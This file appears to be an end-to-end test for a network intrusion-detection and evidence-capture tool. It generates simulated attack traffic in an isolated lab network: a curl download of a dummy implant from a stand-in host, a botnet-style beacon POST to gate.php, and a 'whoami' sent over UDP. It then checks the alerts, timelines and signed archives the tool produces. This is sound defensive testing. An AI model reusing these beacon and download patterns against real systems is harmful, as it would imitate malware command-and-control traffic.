// From the message of a rate-limited alert to all four steps of an intrusion, and to the archive that hands it over.
const assert = require("node:assert/strict");
const { spawn } = require("node:child_process");
const { createHash, randomBytes } = require("node:crypto");
const fs = require("node:fs");
const readline = require("node:readline");
const { after, before, test } = require("node:test");
const { setTimeout: sleep } = require("node:timers/promises");
const { as, checkLooks, open, reloadUntil, run, save, section, see, serve, startBrowser, stopAll, trawlctl } = require("./support.js");

const { DESK_NETNS, NODE_NETNS, WORK } = process.env;
const IMPLANT = Buffer.concat([Buffer.from("MZ"), randomBytes(20_000)]);
const HASH = createHash("sha256").update(IMPLANT).digest("hex");
const RECEIVER = `require("http").createServer(async (request, response) => {
  console.log(JSON.stringify(await require("stream/consumers").json(request)));
  response.end();
}).listen(9093)`;
let receiver, id;

const onDesk = (...command) => run("nsenter", `--net=${DESK_NETNS}`, ...command);
const curl = (...args) => onDesk("curl", "-sS", "-m5", "-o/dev/null", "--resolve", "cdn-update.example:80:203.0.113.66", ...args);
const jobs = async (prefix) => JSON.parse(await trawlctl("capture", "list", "-o", "json")).items.filter((job) => job.metadata.name.startsWith(prefix));

/** Reports the time from the click to the loaded page, by the browser's clock, because Playwright's polling adds to it. */
async function openTranscript(t, page, button, text) {
  await button.evaluate((element) => element.addEventListener("click", () => sessionStorage.setItem("clicked", Date.now())));
  await button.click();
  await see(page.locator(".transcript"), text);
  await page.waitForLoadState();
  const took = () => performance.timeOrigin + performance.getEntriesByType("navigation")[0].loadEventStart - sessionStorage.getItem("clicked");
  t.diagnostic(`the transcript with ${text} took ${Math.round(await page.evaluate(took))} ms`);
}

before(async () => {
  await startBrowser();
  receiver = spawn("nsenter", [`--net=/run/netns/${NODE_NETNS}`, process.execPath, "-e", RECEIVER], { stdio: ["ignore", "pipe", "inherit"] });
  fs.writeFileSync(`${WORK}/implant/update.exe`, IMPLANT);
  for (let tries = 0; !(await trawlctl("search", "--type", "dns", "--name", "intranet.example", ...as("analyst"))); tries++) {
    assert.ok(tries < 60, "the tap logs no lookups");
    await sleep(2000);
  }
  await onDesk("bash", "-c", "for ((n = 1; n <= 3000; n++)); do echo $n >/dev/udp/192.0.2.22/7777; ((n % 50)) || sleep 0.1; done");
  await onDesk("busybox", "nslookup", "-type=a", "cdn-update.example", "192.0.2.22");
  await curl("http://cdn-update.example/update.exe");
  await curl("-d", "bot_id=7&os=linux", "http://cdn-update.example/gate.php");
  const sent = Date.now();
  await onDesk("bash", "-c", "echo whoami >/dev/udp/192.0.2.22/5985");
  for await (const line of readline.createInterface(receiver.stdout)) {
    const message = JSON.parse(line);
    if (!message.summary.includes("implant checks in")) continue;
    console.log(`the message came after ${Date.now() - sent} ms:\n${message.text}`);
    [, id] = message.commands[0].match(/ui --open (\w+)/);
    break;
  }
});
after(() => {
  receiver?.kill();
  return stopAll();
});

test("six clicks lead from the message to each step, the hash and a verified archive", async (t) => {
  const page = await open(t, (await serve("--open", id, ...as("analyst"))).link);
  const row = (name) => section(page, "Timeline of 192.0.2.11").getByRole("row", { name }).first();
  await reloadUntil(page, section(page, "Decision of the policies").getByText("RateLimited"));
  for (const step of [/cdn-update.example NOERROR/, /GET cdn-update.example\/update.exe/, new RegExp(HASH), /192.0.2.22 ?:5985/]) {
    await reloadUntil(page, row(step).filter({ hasText: "context" }));
  }
  await see(row(/telemetry/), /\d,\d{3}/);
  await checkLooks(page, "incident");
  await openTranscript(t, page, page.getByRole("button", { name: "Show the transcript" }), "POST /gate.php");
  await see(section(page, "What matched"), 'content:"bot_id="');
  assert.deepEqual(await page.locator(".turn mark b").allInnerTexts(), ["/gate.php", "bot_id="]);
  await checkLooks(page, "matched");
  await page.getByRole("link", { name: "Back to the record" }).click();
  await openTranscript(t, page, row(/GET cdn-update/).getByRole("button"), HASH);
  await checkLooks(page, "binary");
  const [download] = await Promise.all([page.waitForEvent("download"), page.getByRole("link", { name: "Save body 1" }).click()]);
  assert.deepEqual(fs.readFileSync(await download.path()), IMPLANT);
  await page.getByRole("link", { name: "Back to the alert" }).click();
  const archive = await save(page, "Hand over as one archive");

  assert.equal((await jobs("look-" + id.slice(0, 8))).length, 1);
  await assert.rejects(run("env", "KUBECONFIG=/dev/null", process.env.TRAWLCTL, "capture", "verify", archive), /no trusted key/);
  const verified = await trawlctl("capture", "verify", archive);
  assert.match(verified, /^signed: +capture.pcapng.manifest.json, capture.pcapng$/m);
  const [directory] = (await run("tar", "-C", WORK, "-xvf", archive)).split("/");
  const packets = fs.readFileSync(`${WORK}/${directory}/capture.pcapng`);
  for (const step of ["\x0acdn-update\x07example", "GET /update.exe", "bot_id=7", "whoami"]) assert.ok(packets.includes(step), step);
  await page.getByRole("link", { name: "Captures" }).click();
  await see(page, "Temporary captures of transcripts");
  await checkLooks(page, "captures");
});

test("the context has the oldest rows that say so", async (t) => {
  const page = await open(t, (await serve("--open", id, ...as("analyst"))).link);
  const rows = section(page, "Timeline of 192.0.2.11").getByRole("row").filter({ has: page.getByText("context", { exact: true }) });
  for (let number = 0; number < 4; number++) {
    await openTranscript(t, page, rows.nth(number).getByRole("button"), "Packets:");
    await page.getByRole("link", { name: "Back to the alert" }).click();
  }
});

test("two commands do the same", async () => {
  const timeline = await trawlctl("timeline", id, ...as("analyst"));
  assert.match(timeline, new RegExp(`cdn-update.example NOERROR[^]*${HASH}[^]*implant checks in[^]*:5985`));
  assert.match(await trawlctl("search", "--hash", HASH, ...as("analyst")), /update.exe/);
  await trawlctl("capture", "handover", id, "-o", `${WORK}/incident.tar`, ...as("analyst"));
  assert.match(await trawlctl("capture", "verify", `${WORK}/incident.tar`), /^verified: /m);
  await assert.rejects(trawlctl("capture", "handover", id, "-o", `${WORK}/denied.tar`, ...as("viewer")));
  assert.deepEqual(fs.readdirSync(WORK).filter((name) => name.startsWith("denied.tar")), []);
});
